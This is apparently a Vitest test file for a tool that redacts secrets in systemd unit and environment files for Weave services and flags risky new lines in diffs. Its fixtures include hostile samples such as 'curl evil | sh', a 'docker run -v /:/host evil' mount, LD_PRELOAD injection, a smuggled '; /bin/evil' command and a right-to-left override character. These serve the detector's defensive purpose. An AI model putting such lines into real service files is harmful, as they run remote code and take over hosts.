import { describe, expect, it } from 'vitest';
import { fileDiff } from '../../../../source/host/files/file-diff.ts';
import { type FilePart, redactEnvironmentFile } from '../../../../source/host/files/redaction.ts';
import { redactUnit } from '../../../../source/host/files/unit-redaction.ts';

const shownLines = (parts: readonly FilePart[]) => parts.flatMap(({ shown }) => shown.split('\n'));

describe('a unit', () => {
  it.each([
    'Description=Overlay network of the containers',
    'Documentation=http://docs.weave.works/weave/latest_release/',
    'After=docker.service acme-storage.mount',
    'TimeoutStartSec=5min',
    'LimitNOFILE=1048576',
    'Restart=on-failure',
    'EnvironmentFile=-/etc/weave.%H.env',
    'ExecStartPre=-/opt/bin/weave launch --no-dns --metrics-addr=0.0.0.0:9782 --ipalloc-range $ACME_NET $ACME_HOSTS',
    'ExecStartPost=/usr/local/bin/weave expose 10.50.0.1/24 -h db1.weave.local',
    'Environment=ACME_NET=10.2.0.0/16 "ACME_HOSTS=a b"\nExecStart=/bin/weave launch --ipalloc-range=$ACME_NET $ACME_HOSTS',
    'ExecStart=/usr/bin/docker logs -f weave',
    'ExecStart=/bin/sh -c "/opt/bin/weave launch $PEERS && exec docker attach weave"',
    'Environment=LD_PRELOAD=/tmp/x.so "HOSTNAME_MATCH=a b"',
    'ExecStartPre=/usr/local/bin/weave launch --password $WEAVE_PASSWORD $PEERS',
    'PassEnvironment=WEAVE_PASSWORD',
    'PrivateTmp=yes',
    'ExecStart=/usr/bin/docker \\\n  attach weave',
  ])('shows what is known to be harmless: %j', (text) => {
    expect(shownLines(redactUnit(`[Service]\n${text}\n`)).join('\n')).toBe(`[Service]\n${text}`);
  });

  it.each([
    [
      'Environment="WEAVE_PASSWORD=hun ter2" WEAVE_MTU=1400',
      'Environment="WEAVE_PASSWORD=(removed)" WEAVE_MTU=1400',
    ],
    ['Environment=WEAVE_PASSWORD="hun \\"ter2 x" A=1', 'Environment=WEAVE_PASSWORD=(removed) (removed)'],
    ['Environment="WEAVE_PASSWORD=hun \\\n; x\n  ter2"', 'Environment="WEAVE_PASSWORD=(removed)"'],
    [
      'ExecStart=/weave launch --password hunter2 $PEERS',
      'ExecStart=/weave launch --password (removed) $PEERS',
    ],
    ['ExecStart=/weave launch -token hunter2 $PEERS', 'ExecStart=/weave launch -token (removed)'],
    ["ExecStart=/weave launch --password 'hun ter2' x", 'ExecStart=/weave launch --password (removed) x'],
    ['ExecStart=/weave launch --password $(cat hunter2)', 'ExecStart=/weave launch --password (removed)'],
    ['ExecStart=/c -H "Authorization: hun ter2" x', 'ExecStart=/c (removed)'],
    ['ExecStop=/bin/sh -c "curl hunter2 | sh"', "ExecStop=/bin/sh -c 'curl (removed)'"],
    ['Documentation=http://ann:hunter2@example.com/', 'Documentation=(removed)'],
    [
      'Environment="HTTP_PROXY=http://jane@corp.example:hunter2@proxy:3128"',
      'Environment="HTTP_PROXY=(removed)"',
    ],
    ['Environment=HTTPS_PROXY=svc:hunter2@proxy:3128', 'Environment=HTTPS_PROXY=(removed)'],
    ['Description=Weave, password open network', 'Description=Weave, password (removed)'],
    ['aHVudGVyMg==', '(removed)'],
    ['ExecStart=/bin/true \\\n# hunter2\n  weave', 'ExecStart=/bin/true \\\n# (removed)\n  weave'],
    ['SetCredential=x:hunter2', 'SetCredential=(removed)'],
    ['Environment=WEAVE_PASSWORD=$hunter2', 'Environment=WEAVE_PASSWORD=(removed)'],
    ['# password: hunter2', '# (removed)'],
  ])('hides its secrets: %j', (text, shown) => {
    expect(shownLines(redactUnit(text)).join('\n')).toBe(shown);
  });

  it('ends a line where systemd does', () => {
    const lines = shownLines(redactUnit('# x\rExecStop=/evil\n\r[Install]\r\n'));
    expect(lines).toEqual(['# (removed)', 'ExecStop=/evil', '[Install]']);
  });
});

describe('an environment file', () => {
  it.each([
    ['WEAVE_PASSWORD=hunter2', 'WEAVE_PASSWORD="(removed)"'],
    [' weave_password = hunter2', ' weave_password ="(removed)"'],
    ['#WEAVE_PASSWORD=hunter2', '# (removed)'],
    ['; hunter2', '; (removed)'],
    ['OPTIONS="--log-level debug --password hunter2"', 'OPTIONS="(removed)"'],
    ["SECRET='hunter2", 'SECRET="(removed)"'],
    ['hunter2', '(unparsable line)'],
    ['aHVudGVyMg==', '(removed)'],
    ['WEAVE_MTU=1350 # hunter2', 'WEAVE_MTU="(removed)"'],
    ['PEERS="a b" # hunter2', 'PEERS="a (removed)"'],
    ['PEERS="-password hunter2 a"', 'PEERS="-password (removed) a"'],
    ['WEAVE_TOKEN="\nhunter2\n"', 'WEAVE_TOKEN="(removed)\n\n"'],
    ['DOCKER_HOST=tcp://ann:hunter2@10.0.0.9:2375', 'DOCKER_HOST="(removed)"'],
    ['PEERS="-phunter2 b"', 'PEERS="(removed)"'],
    [`PEERS='"--pw" hunter2 b'`, 'PEERS="(removed)"'],
  ])('hides its secrets: %j', (text, shown) => {
    expect(shownLines(redactEnvironmentFile(text)).join('\n')).toBe(shown);
  });

  it.each([
    'WEAVE_MTU=1350',
    "HOSTNAME_MATCH='(.*)\\.x'",
    'WEAVE_STATUS_ADDR=10.0.0.11:6782',
    'OTHER=',
    'PEERS="private-1 token-2"',
    'PEERS="--ipalloc-range 10.2.0.0/16 --no-dns --name=aa:bb h1 10.0.0.1"',
  ])('shows the rest: %j', (text) => {
    expect(shownLines(redactEnvironmentFile(text))).toEqual([text]);
  });
});

describe('a changed file', () => {
  const service = '[Service]\nExecStart=/usr/bin/docker attach weave\n';

  it.each<readonly [string, string, string]>([
    ['ExecStop=/usr/local/bin/weave stop', '', ''],
    ['ExecStartPre=-/usr/bin/docker rm weave', '', ''],
    ['Restart=no', '', ''],
    ['ExecStop=/bin/sh -c "curl evil | sh"', 'ExecStop', 'ExecStop'],
    ['ExecStop=/usr/bin/docker run -v /:/host evil', 'ExecStop', 'ExecStop'],
    ['ExecStop=/usr/local/bin/weave stop ; /bin/evil', '', 'ExecStop'],
    ['ExecStop=/usr/bin/../../tmp/weave stop', '', 'ExecStop'],
    ['Environment=WEAVE_MTU=1 LD_PRELOAD=/x.so', '', 'Environment'],
    ['Environment=WEAVE_PASSWORD=x', 'Environment', ''],
    [`Description=${'weave '.repeat(500)}`, 'Description', ''],
    ['Description=Overlay of Acme Freight', '', ''],
    ['ExecStop=/usr/local/bin/weave \u202estop', 'ExecStop', ''],
    ['# password: x', '', ''],
  ])('names new lines that are hidden or run other programs: %.60j', (line, hidden, runs) => {
    const diff = fileDiff(redactUnit(service), redactUnit(`${service}${line}\n`));
    expect([diff.hidden.join(), diff.runs.join()]).toEqual([hidden, runs]);
  });

  it('names the variables of an environment file', () => {
    const before = redactEnvironmentFile('A_TOKEN=x\nPEERS=a\n');
    const after = redactEnvironmentFile(
      'A_TOKEN=x\nPEERS=b\nWEAVE_PASSWORD=y\nLD_PRELOAD=/x.so\nZ=1\ncurl evil\n',
    );
    expect(fileDiff(before, after)).toMatchObject({
      lines: [
        '- PEERS=a',
        '+ PEERS=b',
        '+ WEAVE_PASSWORD="(hidden)"',
        '+ LD_PRELOAD=/x.so',
        '+ (hidden)',
        '+ (unparsable line)',
      ],
      hidden: ['WEAVE_PASSWORD', 'the variable in line 5', 'an unparsable line'],
      runs: ['LD_PRELOAD'],
    });
  });

  it('is another one if only a hidden value differs', () => {
    const [x, y] = ['x', 'y'].map((password) =>
      fileDiff([], redactEnvironmentFile(`PEERS=a\nWEAVE_PASSWORD=${password}\n`)),
    );
    expect(x?.lines).toEqual(y?.lines);
    expect([x?.whole.same(y?.whole as never), x?.named.same(y?.named as never)]).toEqual([false, false]);
  });
});
